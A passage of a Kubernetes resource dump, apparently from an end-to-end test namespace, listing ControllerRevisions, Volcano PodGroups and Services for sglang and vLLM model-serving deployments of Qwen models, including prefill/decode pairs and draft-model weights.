  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-32B
          - --port=30000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --dist-init-addr=$(ENTRY_ADDRESS):20000
          - --dist-timeout=1800
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          command:
          - sglang
          - serve
          - $(MODEL_PATH)
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 3600
            httpGet:
              path: /health
              port: 30000
            periodSeconds: 1
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-32B
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --dist-init-addr=$(ENTRY_ADDRESS):20000
          - --dist-timeout=1800
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          command:
          - sglang
          - serve
          - $(MODEL_PATH)
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: sglang
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    weightsModel: Qwen/Qwen3-32B
  weights:
    claimName: models
    model: Qwen/Qwen3-32B
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/rollout: '{"":{"currentRevision":"downloading-5d4768b979","lastServedRevision":"downloading-5d4768b979"}}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}},"workerReplicas":1}]},"weights":{"model":"Qwen/Qwen3-32B","claimName":"models"},"recoveryPolicy":"RoleRecreate","revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 7918f9426c3f708fb51628f6c0958e9b
  creationTimestamp: "2027-01-10T03:44:08Z"
  labels:
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/revision: 656bbb98fb
  name: downloading-656bbb98fb
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: downloading
    uid: c736e024-abc4-48e4-8eea-2666f86ad27a
  uid: eacc66af-a2f5-4b7f-9dfc-2515db890ae6
revision: 2
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - Qwen/Qwen3-0.6B
          - --served-model-name=qwen
          - --tool-call-parser=qwen
          - --reasoning-parser=qwen3
          - --port=30000
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          - --disaggregation-mode=prefill
          - --disaggregation-transfer-backend=mooncake_tcp
          command:
          - sglang
          - serve
          env:
          - name: MC_TCP_MAX_QUEUED_TRANSFERS_PER_PEER
            value: "65535"
          - name: SGLANG_MOONCAKE_MAX_TRANSFER_BATCH_INDICES
            value: "64"
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "0"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 30000
            periodSeconds: 1
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: prefill
  - entryTemplate:
      spec:
        containers:
        - args:
          - Qwen/Qwen3-0.6B
          - --served-model-name=qwen
          - --tool-call-parser=qwen
          - --reasoning-parser=qwen3
          - --port=30000
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          - --disaggregation-mode=decode
          - --disaggregation-transfer-backend=mooncake_tcp
          command:
          - sglang
          - serve
          env:
          - name: MC_TCP_MAX_QUEUED_TRANSFERS_PER_PEER
            value: "65535"
          - name: SGLANG_MOONCAKE_MAX_TRANSFER_BATCH_INDICES
            value: "64"
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "0"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 30000
            periodSeconds: 1
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: decode
  schedulerName: volcano
  source:
    plugins:
    - name: sglang
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: prefill
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: decode
    route:
      decodeRole: decode
      prefillRole: prefill
      protocol: SGLang
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"decode":1,"prefill":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"prefill","entryTemplate":{"spec":{"containers":null}}},{"name":"decode","entryTemplate":{"spec":{"containers":null}}}]},"recoveryPolicy":"RoleRecreate","rolloutStrategy":{"type":"ServingGroupRollingUpdate","rollingUpdateConfiguration":{"maxUnavailable":0,"maxSurge":1}},"gatewayRef":{"name":"llm","sectionName":"http","host":"sglang-pair.example.local","paths":["/v1"],"prefillDecode":{"protocol":"SGLang"}},"revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 734ed4e3031cbf6affb2700f31b00fb8
  creationTimestamp: "2027-01-10T03:43:50Z"
  labels:
    modelserving.volcano.sh/name: sglang-pair
    modelserving.volcano.sh/revision: 655c456dd8
  name: sglang-pair-655c456dd8
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 5917e120-d172-4824-a1b4-085a2b87811b
  uid: f6c35b67-ebe3-449e-ae16-db340df805d8
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - Qwen/Qwen3-0.6B
          - --served-model-name=qwen
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          - --kv-transfer-config={"kv_connector":"NixlConnector","kv_role":"kv_producer"}
          command:
          - vllm
          - serve
          env:
          - name: VLLM_NIXL_SIDE_CHANNEL_HOST
            valueFrom:
              fieldRef:
                fieldPath: status.podIP
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "0"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: prefill
  - entryTemplate:
      spec:
        containers:
        - args:
          - Qwen/Qwen3-0.6B
          - --served-model-name=qwen
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          - --kv-transfer-config={"kv_connector":"NixlConnector","kv_role":"kv_consumer"}
          command:
          - vllm
          - serve
          env:
          - name: VLLM_NIXL_SIDE_CHANNEL_HOST
            valueFrom:
              fieldRef:
                fieldPath: status.podIP
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "0"
          startupProbe:
            failureThreshold: 1800
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: decode
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: prefill
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: decode
    route:
      decodeRole: decode
      prefillRole: prefill
      protocol: vLLM
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"decode":1,"prefill":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"prefill","entryTemplate":{"spec":{"containers":null}}},{"name":"decode","entryTemplate":{"spec":{"containers":null}}}]},"recoveryPolicy":"RoleRecreate","rolloutStrategy":{"type":"ServingGroupRollingUpdate","rollingUpdateConfiguration":{"maxUnavailable":0,"maxSurge":1}},"gatewayRef":{"name":"llm","sectionName":"http","host":"vllm-pair.example.local","paths":["/v1"],"prefillDecode":{"protocol":"vLLM"}},"revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 3c321d17241243b821ce33c5470dc9aa
  creationTimestamp: "2027-01-10T03:43:48Z"
  labels:
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/revision: 6c77858f88
  name: vllm-pair-6c77858f88
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 7fbf8240-4e54-47c2-b6c7-5c0d3a9e94c5
  uid: 1039b2f3-96af-4973-ac92-4dbc78981283
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=org/target
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 3600
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=org/target
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --headless
          - --distributed-timeout-seconds=1800
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    weightsModel: org/target
  weights:
    additional:
    - model: org/draft
      revision: main
    - include:
      - '*.json'
      - '*.safetensors'
      model: org/tuned
      revision: main
    claimName: models
    model: org/target
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}},"workerReplicas":1}]},"weights":{"model":"org/target","claimName":"models","additional":[{"model":"org/tuned","revision":"main","include":["*.safetensors","*.json"]},{"model":"org/draft"}]},"recoveryPolicy":"RoleRecreate","revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 64252ece71e0cb64887905ac6ccbcd02
    gangway.dev/weights-additional: org/draft@0000000000000000000000000000000000000001,org/tuned@0000000000000000000000000000000000000002
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-extended-caches: "true"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-10T03:44:15Z"
  labels:
    modelserving.volcano.sh/name: with-draft
    modelserving.volcano.sh/revision: 558668fdc9
  name: with-draft-558668fdc9
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: with-draft
    uid: 17a62385-0dab-4092-9b46-c79fb5ce47c4
  uid: 837800c1-23ea-4038-b57e-7c717c4fa481
revision: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: canary
  creationTimestamp: "2027-01-10T03:44:02Z"
  generation: 5
  labels:
    modelinfer.volcano.sh/name: canary-0
    modelserving.volcano.sh/group-name: canary-0
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 6f88b67c89
  name: canary-0
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: bbde398c-39fa-4619-83a2-ca72cb8302d8
  uid: d850c407-ec3f-462c-84e7-5c4e6c7641ca
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: canary
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:44:02Z"
    message: '2/1 tasks in gang unschedulable: pod group is not ready, 1 Pending,
      2 minAvailable; Pending: 1 Unschedulable'
    reason: NotEnoughResources
    status: "True"
    transitionID: 18eb83ca-1110-4c08-8c49-d696cfacf236
    type: Unschedulable
  - lastTransitionTime: "2027-01-10T03:44:03Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 5176a12b-b86a-41ed-b320-decacd652fac
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: canary
  creationTimestamp: "2027-01-10T03:44:05Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: canary-1
    modelserving.volcano.sh/group-name: canary-1
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 7446c8968
  name: canary-1
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: bbde398c-39fa-4619-83a2-ca72cb8302d8
  uid: d4517a69-8115-4e8b-ba38-4146374ed5cc
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: canary
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:44:06Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: b4d616f5-b6b0-443d-85a2-2dca61f5ca2d
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: downloading
  creationTimestamp: "2027-01-10T03:44:07Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: downloading-0
    modelserving.volcano.sh/group-name: downloading-0
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/revision: 5d4768b979
  name: downloading-0
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: downloading
    uid: c736e024-abc4-48e4-8eea-2666f86ad27a
  uid: e3b8dab6-78ca-4807-a6d4-3e525fc1f237
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: downloading
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:44:08Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: fef83df6-07fd-4eb5-92e7-4e423af5725d
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: sglang-pair
  creationTimestamp: "2027-01-10T03:43:50Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: sglang-pair-0
    modelserving.volcano.sh/group-name: sglang-pair-0
    modelserving.volcano.sh/name: sglang-pair
    modelserving.volcano.sh/revision: 655c456dd8
  name: sglang-pair-0
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 5917e120-d172-4824-a1b4-085a2b87811b
  uid: c0a51105-09b4-4c38-994d-81dfb3995bb9
spec:
  minMember: 2
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: sglang-pair
        modelserving.volcano.sh/role: prefill
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: prefill
    subGroupSize: 1
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: sglang-pair
        modelserving.volcano.sh/role: decode
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: decode
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:51Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: ff36a650-2406-4bdf-a2b7-c0d6e80c908e
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: vllm-pair
  creationTimestamp: "2027-01-10T03:43:48Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: vllm-pair-0
    modelserving.volcano.sh/group-name: vllm-pair-0
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/revision: 6c77858f88
  name: vllm-pair-0
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 7fbf8240-4e54-47c2-b6c7-5c0d3a9e94c5
  uid: cf13e03e-54a2-4fb7-b782-8d6c16645ec8
spec:
  minMember: 2
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: vllm-pair
        modelserving.volcano.sh/role: prefill
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: prefill
    subGroupSize: 1
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: vllm-pair
        modelserving.volcano.sh/role: decode
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: decode
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:50Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 51f0e0cd-3c5c-40c8-9585-6b096da50425
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: with-draft
  creationTimestamp: "2027-01-10T03:44:15Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: with-draft-0
    modelserving.volcano.sh/group-name: with-draft-0
    modelserving.volcano.sh/name: with-draft
    modelserving.volcano.sh/revision: 558668fdc9
  name: with-draft-0
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: with-draft
    uid: 17a62385-0dab-4092-9b46-c79fb5ce47c4
  uid: e1a863d2-9124-48c8-a23d-e275fcf4870d
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: with-draft
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:44:16Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 4a56b7a0-6164-4d8e-8e8d-8df78d33cd8d
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:43:53Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: canary-0
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: canary-0-server-0-0
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: bbde398c-39fa-4619-83a2-ca72cb8302d8
  uid: 7255cb19-b8a0-44f1-88c3-71d2daae8e2d
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: canary-0
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:43:53Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: canary-1
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: canary-1-server-0-0
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: bbde398c-39fa-4619-83a2-ca72cb8302d8
  uid: 612d9129-82fb-4998-9636-c83515d006f7
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: canary-1
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:44:06Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: downloading-0
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: downloading-0-server-0-0
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: downloading
    uid: c736e024-abc4-48e4-8eea-2666f86ad27a
  uid: 2ca7a1c4-0d6f-4eb3-b4b2-8ed13b8f5335
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: downloading-0
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:44:09Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/vllmservice: included
  name: included
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: aiinfra.example.com/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: VLLMService
    name: included
    uid: 92b85b96-6c64-42c8-bf4a-bf333d43e8ca
  uid: 28044c4e-7564-4616-8160-242ba75ad61a
spec:
  clusterIP: 10.96.193.56
  clusterIPs:
  - 10.96.193.56
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/vllmservice: included
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:43:50Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: sglang-pair
  name: sglang-pair
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 5917e120-d172-4824-a1b4-085a2b87811b
  uid: 0e34d18d-4240-43ba-9ce2-71f57d632bac
spec:
  clusterIP: 10.96.240.221
  clusterIPs:
  - 10.96.240.221
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 30000
    protocol: TCP
    targetPort: 30000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: sglang-pair
    modelserving.volcano.sh/role: decode
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:43:48Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: vllm-pair
  name: vllm-pair
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 7fbf8240-4e54-47c2-b6c7-5c0d3a9e94c5
  uid: 30d3a1ad-6fa7-4dec-89e4-9568f1972f7a
spec:
  clusterIP: 10.96.5.170
  clusterIPs:
  - 10.96.5.170
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
